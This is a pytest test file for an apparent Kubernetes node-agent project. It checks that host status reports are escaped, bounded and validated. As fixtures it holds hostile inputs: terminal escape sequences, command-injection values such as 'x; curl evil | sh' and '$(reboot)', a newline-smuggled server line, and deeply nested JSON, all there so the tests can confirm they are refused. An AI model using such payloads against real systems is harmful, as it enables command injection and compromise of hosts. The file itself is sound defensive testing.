"""Whatever a host sends comes out printable, finite and small. Only a malformed identifier is refused."""

import json
import time
from collections.abc import Iterator

import msgspec
import pytest
from hypothesis import given, settings
from hypothesis import strategies as st
from kubefort.errors import InvalidInput
from kubefort.model import bounds, document
from kubefort.model.hosts.status import (
    AgentReport,
    BgpSession,
    CertificateState,
    Check,
    Condition,
    Event,
    Facts,
    NodeStatus,
    Pending,
)
from kubefort.model.text import abridged, one_line, printable, printable_lines

from tests.support.vip.status import ACTIVE

EVIL = "a\nerror: forged\r\x1b[2J\x1b]52;c;eA==\x07\x9b\u202e\u2028\x00\x7f"
FACTS = Facts("w1", "0123abcd", "192.0.2.1", ("192.0.2.1", "2001:db8::1"), os="Débian 12", time=1.8e9)


def leaves(value: object) -> Iterator[object]:
    if isinstance(value, dict):
        value = [*value, *value.values()]
    if isinstance(value, (list, tuple)):
        for each in value:
            yield from leaves(each)
    else:
        yield value


@settings(deadline=None)
@given(st.text(st.characters()), st.integers(0, 50))
def test_printable_text_is_one_short_line_and_stays_as_it_is(text: str, limit: int) -> None:
    for clean in (printable, one_line):
        shown = clean(text, limit)
        assert shown.isprintable()
        assert len(shown) <= limit
        assert clean(shown, limit) == shown


def test_control_characters_are_written_out() -> None:
    assert printable("é\n\x1b[2J\u202e") == "é\\n\\x1b[2J\\u202e"
    assert printable_lines("a\r\nb\x1b") == "a\\r\nb\\x1b"


def test_ordinary_status_is_unchanged() -> None:
    status = NodeStatus(
        3,
        False,
        FACTS,
        (Condition("kube-apiserver", False, "refused", 1.8e9, ("last line",), 2),),
        (Pending("file /etc/a", "OutOfSync", "+ a: b"),),
        (Check("Port-6443", "error", "in use", "first\nsecond"),),
        vip=json.loads(document.encode(ACTIVE)),
        certificates=(CertificateState("ca", "kubernetes", "ab", 0.0, bounds.LATEST_TIME),),
    )
    sent = bounds.encode(status, bounds.MAX_STATUS_BYTES)
    assert bounds.decode(sent, NodeStatus, bounds.MAX_STATUS_BYTES, "status") == status


def test_source_of_a_bgp_session_is_an_address() -> None:
    session = BgpSession("192.0.2.254", "established", source="192.0.2.1")
    assert bounds.bounded(session, 1000, "the report") == session
    with pytest.raises(InvalidInput):
        bounds.bounded(msgspec.structs.replace(session, source=EVIL), 1000, "the report")


def test_field_without_a_limit_is_bounded() -> None:
    class Newer(AgentReport, frozen=True):
        texts: tuple[str, ...]
        free: dict[str, object]

    free: dict[str, object] = {EVIL: [1e300, -1e300, 10**30, {"deep": EVIL * 1000}]}
    found = bounds.bounded(Newer((EVIL * 100,) * 100, free), 1 << 20, "report")
    assert len(found.texts) == bounds.Limit().items < 100
    for leaf in leaves(msgspec.to_builtins(found)):
        if isinstance(leaf, str):
            assert leaf.isprintable()
            assert len(leaf) <= bounds.Limit().text < len(EVIL * 100)
        else:
            assert isinstance(leaf, (int, float))
            assert abs(leaf) <= 1 << 53  # a double holds it exactly
            assert isinstance(leaf, int) or time.localtime(leaf)


@pytest.mark.parametrize("character", ["x", "\x01", "\U0001f600", '"'])
def test_long_honest_reports_are_cut_and_accepted(character: str) -> None:
    text = character * 3000
    event = Event(1.0, "w1", "Failed", text, diff=(text,) * 40)
    assert bounds.decode(bounds.encode(event, bounds.MAX_EVENT_BYTES), Event, bounds.MAX_EVENT_BYTES, "event").diff
    conditions = tuple(Condition(f"c{number}", False, text, log=(text,) * 5) for number in range(10))
    status = NodeStatus(1, False, FACTS, conditions, (Pending("r", "OutOfSync", text),) * 40)
    found = bounds.decode(bounds.encode(status, bounds.MAX_STATUS_BYTES), NodeStatus, bounds.MAX_STATUS_BYTES, "status")
    assert [each.name for each in found.conditions] == [each.name for each in conditions]


@pytest.mark.parametrize(
    "changes",
    [
        {"address": "not an address"},
        {"address": "a..b"},
        {"address": "192.0.2.1\n    server evil 203.0.113.1:6443"},
        {"address": "fe80::1%x\nserver evil"},
        {"addresses": ["192.0.2.1", "a:b"]},
        {"machineId": "x; curl evil | sh"},
        {"architecture": "$(reboot)"},
    ],
)
def test_malformed_identifier_is_refused(changes: dict[str, object]) -> None:
    data = json.dumps(msgspec.to_builtins(FACTS) | changes).encode()
    with pytest.raises(InvalidInput) as caught:
        bounds.decode(data, Facts, bounds.MAX_FACTS_BYTES, "facts")
    assert caught.value.message.isprintable()


@pytest.mark.parametrize(
    "fields",
    [
        b'"conditions":[{"name":"etcd; reboot","ok":false}]',
        b'"vip":{"a":' + b"[" * 50_000 + b"]" * 50_000 + b"}",
        b'"version":"' + b"x" * bounds.MAX_STATUS_BYTES + b'"',
    ],
    ids=["command", "deep", "large"],
)
def test_hostile_status_is_refused(fields: bytes) -> None:
    data = document.encode(NodeStatus(1, True, FACTS))[:-1] + b"," + fields + b"}"
    with pytest.raises(InvalidInput):
        bounds.decode(data, NodeStatus, bounds.MAX_STATUS_BYTES, "status")


def test_abridged_error_keeps_its_cause_and_splits_no_secret() -> None:
    secret = "Qz7,Xk2=Lm9:Wp4"
    text = "invalid value: " + f'"{secret}",' * 20 + " field is immutable"
    for limit in range(60, 120):
        short = abridged(text, limit)
        assert len(short) <= limit
        assert short.startswith("invalid value: ")
        assert short.endswith(" field is immutable")
        assert {*short.replace(secret, "")}.isdisjoint("QXLW7294")
